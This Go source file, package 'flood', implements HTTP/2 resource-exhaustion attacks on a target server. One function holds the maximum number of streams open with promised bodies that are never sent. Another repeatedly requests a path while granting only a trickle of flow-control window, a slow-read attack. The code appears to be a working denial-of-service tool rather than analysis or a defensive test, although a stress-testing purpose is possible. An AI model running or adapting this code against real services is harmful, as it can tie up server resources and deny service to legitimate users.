package flood

import (
	"bufio"
	"bytes"
	"context"
	"errors"
	"net/http"
	"sync"
	"time"

	"golang.org/x/net/http2"
	"golang.org/x/net/http2/hpack"
)

// session is an HTTP/2 connection, written frame by frame. An ordinary client
// would spend several goroutines on each stalled request.
type session struct {
	*flood
	hangUp func()
	// limit is the most streams that the node allows at once.
	limit int
	// ended closes when the node's frames can no longer be read.
	ended chan struct{}

	mu      sync.Mutex
	out     *bufio.Writer
	frames  *http2.Framer
	block   bytes.Buffer
	encoder *hpack.Encoder
	open    map[uint32]bool
	next    uint32
}

// connect starts a session in which the node may send window bytes of each answer unasked.
func (f *flood) connect(ctx context.Context, window uint32) (*session, error) {
	conn, hangUp, err := f.dial(ctx, http2.NextProtoTLS)
	if err != nil {
		return nil, err
	}
	s := &session{flood: f, hangUp: hangUp, limit: mostStreams, ended: make(chan struct{}), out: bufio.NewWriter(conn), open: map[uint32]bool{}, next: 1}
	s.frames, s.encoder = http2.NewFramer(s.out, bufio.NewReader(conn)), hpack.NewEncoder(&s.block)
	_, err = s.out.WriteString(http2.ClientPreface)
	if err = errors.Join(err, s.frames.WriteSettings(http2.Setting{ID: http2.SettingInitialWindowSize, Val: window}), s.out.Flush()); err == nil {
		err = s.readFrame() // A server's first frame holds its settings.
	}
	if err = errors.Join(err, conn.SetDeadline(time.Time{})); err != nil {
		hangUp()
		return nil, err
	}
	go func() {
		defer close(s.ended)
		for s.readFrame() == nil {
		}
	}()
	return s, nil
}

// readFrame keeps the connection alive, and notes the streams that the node has ended.
func (s *session) readFrame() error {
	frame, err := s.frames.ReadFrame()
	if err != nil {
		return err
	}
	s.mu.Lock()
	defer s.mu.Unlock()
	switch frame := frame.(type) {
	case *http2.SettingsFrame:
		if limit, ok := frame.Value(http2.SettingMaxConcurrentStreams); ok && s.next == 1 {
			s.limit = min(max(int(limit), leastStreams), mostStreams)
		}
		if !frame.IsAck() {
			err = s.frames.WriteSettingsAck()
		}
	case *http2.PingFrame:
		err = s.frames.WritePing(true, frame.Data)
	case *http2.GoAwayFrame:
		err = errors.New("the node ends the connection")
	case *http2.RSTStreamFrame:
		delete(s.open, frame.StreamID)
	case interface{ StreamEnded() bool }:
		if frame.StreamEnded() {
			delete(s.open, frame.(http2.Frame).Header().StreamID)
		}
	}
	return errors.Join(err, s.out.Flush())
}

// send opens a stream. Unless the request is complete, it promises a body.
func (s *session) send(r request, complete bool) error {
	s.block.Reset()
	var err error
	for _, field := range [][2]string{{":method", r.method}, {":scheme", s.scheme}, {":authority", s.host}, {":path", r.path}} {
		err = errors.Join(err, s.encoder.WriteField(hpack.HeaderField{Name: field[0], Value: field[1]}))
	}
	id := s.next
	s.open[id], s.next = true, id+2
	return errors.Join(err, s.frames.WriteHeaders(http2.HeadersFrameParam{StreamID: id, BlockFragment: s.block.Bytes(), EndHeaders: true, EndStream: complete}))
}

// repeat lets write add frames, now and then at each interval, until the connection ends.
func (s *session) repeat(interval time.Duration, tried func(), write func() error) {
	defer s.hangUp()
	ticker := time.NewTicker(interval)
	defer ticker.Stop()
	for {
		s.mu.Lock()
		err := errors.Join(write(), s.out.Flush())
		s.mu.Unlock()
		if tried(); err != nil {
			return
		}
		select {
		case <-s.ended:
			return
		case <-ticker.C:
		}
	}
}

// streamLimit asks the node how many requests one connection may carry.
func (f *flood) streamLimit(ctx context.Context) int {
	s, err := f.connect(ctx, readRate)
	if err != nil {
		return mostStreams // The node is down, and may come back.
	}
	s.hangUp()
	<-s.ended
	return s.limit
}

// stall keeps n requests open on one connection, and sends none of their bodies.
func (f *flood) stall(ctx context.Context, n int, tried func()) {
	s, err := f.connect(ctx, 1<<16)
	if err != nil {
		return
	}
	requests := stalledRequests[f.Role]
	s.repeat(renewal, tried, func() (err error) {
		for len(s.open) < n && err == nil {
			err = s.send(requests[f.stalled.Add(1)%int64(len(requests))], false)
		}
		return err
	})
}

// readHTTP2 asks for a path over and over, and lets the answer through at readRate.
func (f *flood) readHTTP2(ctx context.Context, path string, tried func()) {
	s, err := f.connect(ctx, readRate)
	if err != nil {
		return
	}
	s.repeat(time.Second, tried, func() error {
		err := s.frames.WriteWindowUpdate(0, readRate)
		if len(s.open) > 0 {
			return errors.Join(err, s.frames.WriteWindowUpdate(s.next-2, readRate))
		}
		f.readers.Add(1)
		return errors.Join(err, s.send(request{http.MethodGet, path}, true))
	})
}
